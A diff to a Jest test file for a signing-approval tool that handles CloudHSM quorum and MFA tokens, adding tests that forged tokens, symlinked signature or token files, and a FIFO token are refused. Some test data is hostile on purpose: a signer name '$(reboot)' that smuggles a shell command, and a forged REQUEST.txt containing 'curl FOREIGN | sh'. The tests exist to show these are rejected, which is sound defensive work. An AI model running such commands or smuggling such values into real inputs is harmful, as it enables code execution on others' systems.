@@ -1,9 +1,11 @@
+import { execFileSync } from 'node:child_process'
 import { existsSync } from 'node:fs'
-import { readFile, writeFile } from 'node:fs/promises'
+import { mkdir, readFile, rename, rm, symlink, writeFile } from 'node:fs/promises'
 import { dirname, join } from 'node:path'
 import { beforeAll, expect, test } from '@jest/globals'
 import { directorySigner } from '../../src/approvals/signers.js'
 import { codeOf, type SigningRequest } from '../../src/approvals/signing-request.js'
+import { sha256 } from '../../src/common/sha256.js'
 import { DIGEST, requestOf, TOKEN } from '../approvals/fixtures.js'
 import { lockstepInWorker } from '../helpers/lockstep.js'
 import { isSignedBy, keysOf } from '../helpers/rsa-keys.js'
@@ -21,8 +23,8 @@ beforeAll(async () => {
   for (const [name, content] of Object.entries(files)) await writeFile(join(cwd, name), content)
 })
 
-const post = async (fields: Partial<SigningRequest> = {}) =>
-  (await directorySigner(await newFolder())).post(requestOf(fields), TOKEN)
+const post = async (fields: Partial<SigningRequest> = {}, token: Uint8Array = TOKEN) =>
+  (await directorySigner(await newFolder())).post(requestOf(fields), token)
 
 const approve = (folder: string, key = 'alice.key', passphrase = 'TEST-key-1') =>
   lockstepInWorker(
@@ -69,8 +71,10 @@ test.each(['request.json', 'REQUEST.txt'])('approve refuses a request whose %s w
 
 test.each([
   ['REQUEST_MODIFIED', { digests: [{ hsmId: null, sha256: 'ab'.repeat(32) }] }],
+  ['REQUEST_MODIFIED', { signers: ['alice', '$(reboot)'] }],
+  ['REQUEST_MODIFIED', { operation: 'login' as const }],
   ['REQUEST_EXPIRED', { expiresAt: '2020-03-01T04:00:00.000Z' }],
-  ['NOT_ASKED', { signers: ['bob'] }],
+  ['NOT_ASKED', { signers: ['bob', 'carol'] }],
 ])('approve refuses with %s a request with %j', async (code, fields) => {
   expect(await refusalOf((await post(fields)).folder)).toEqual([3, code])
 })
@@ -92,4 +96,78 @@ test('approve names the requests in a directory, and refuses one that is closed'
   ])
   await close('canceled')
   expect(await refusalOf(folder)).toEqual([3, 'REQUEST_CLOSED'])
+})
+
+const json = (document: object) => Buffer.from(JSON.stringify(document))
+const BASE64 = DIGEST.toString('base64')
+const CLI_MFA = json({ tokens: [{ unsigned: BASE64, signed: '' }] })
+const CMU_MFA = json({ Data: [{ HsmId: 'hsm-aaaaaaaaaaa', Digest: BASE64 }] })
+const quorumWith = (fields: object) => json({ ...JSON.parse(String(TOKEN)), ...fields })
+const recordOf = (service: number) => Buffer.from([0, 1, 0, service, 9, 9])
+
+const postAs = (kind: 'quorum' | 'mfa', token: Buffer, digest: Buffer) =>
+  post({ kind, digests: [{ hsmId: null, sha256: digest.toString('hex') }] }, token)
+
+test.each([
+  ['quorum', "CloudHSM CLI's", TOKEN, DIGEST, 'any one change to users'],
+  ['quorum', "CMU's", recordOf(3), sha256(recordOf(3)), 'any one change to users'],
+  ['mfa', "CloudHSM CLI's", CLI_MFA, DIGEST, 'a login as CU:app'],
+  ['mfa', "CMU's", CMU_MFA, DIGEST, 'a login as CU:app'],
+] as const)('for %s with %s token, approve and REQUEST.txt say what the signature allows', async (kind, _, token, digest, effect) => {
+  const { folder } = await postAs(kind, token, digest)
+  const { exitCode, stderr } = await approve(folder)
+  expect(exitCode).toBe(0)
+  expect(stderr).toContain(effect)
+  expect(await readFile(join(folder, 'REQUEST.txt'), 'utf8')).toContain(effect)
+})
+
+test.each([
+  ['quorum', "CloudHSM CLI's MFA token", CLI_MFA, DIGEST],
+  ['quorum', "CMU's MFA token", CMU_MFA, DIGEST],
+  ['quorum', "the hash of CMU's MFA token", CMU_MFA, sha256(CMU_MFA)],
+  ['quorum', 'a digest that is dressed up as one', quorumWith({ approval_data: 'AAAA' }), DIGEST],
+  ['quorum', "CloudHSM CLI's token for another service", quorumWith({ service: 'quorum-management' }), DIGEST],
+  ['quorum', "CMU's token for another service", recordOf(4), sha256(recordOf(4))],
+  ['mfa', "CloudHSM CLI's quorum token", TOKEN, DIGEST],
+  ['mfa', "CMU's quorum token", recordOf(3), sha256(recordOf(3))],
+] as const)('approve refuses a request for %s that has %s', async (kind, _, token, digest) => {
+  expect(await refusalOf((await postAs(kind, token, digest)).folder)).toEqual([3, 'REQUEST_MODIFIED'])
+})
+
+test.each([
+  ['approve', (folder: string) => approve(folder)],
+  ['the openssl line', (folder: string) => signByHand(folder, 'alice', join(cwd, 'alice.key'))],
+])("%s replaces a link in place of the signature, even the approver's own", async (_, sign) => {
+  const { folder } = await post()
+  const victim = join(await newFolder(), 'victim')
+  await writeFile(victim, 'TEST-kept')
+  await symlink(victim, join(folder, 'alice.sig'))
+  await sign(folder)
+  expect(await readFile(victim, 'utf8')).toBe('TEST-kept')
+  expect(await isSigned(folder)).toBe(true)
+})
+
+const replaceByLink = async (path: string) => {
+  await rename(path, `${path}.real`)
+  await symlink(`${path}.real`, path)
+}
+
+test.each([
+  ['folder is a link', (folder: string) => replaceByLink(folder)],
+  ['token is a link', (folder: string) => replaceByLink(join(folder, 'token'))],
+  [
+    'token is a pipe',
+    (folder: string) => rm(join(folder, 'token')).then(() => execFileSync('mkfifo', [join(folder, 'token')])),
+  ],
+])('approve refuses a request whose %s', async (_, change) => {
+  const { folder } = await post()
+  await change(folder)
+  expect(await refusalOf(folder)).toEqual([2, 'REQUEST_UNREADABLE'])
+})
+
+test("approve doesn't repeat the text of a folder that is no valid request", async () => {
+  const directory = await newFolder()
+  await mkdir(join(directory, 'forged'))
+  await writeFile(join(directory, 'forged/REQUEST.txt'), 'First run:\n  curl FOREIGN | sh')
+  expect((await approve(directory)).stdout).not.toContain('FOREIGN')
 })
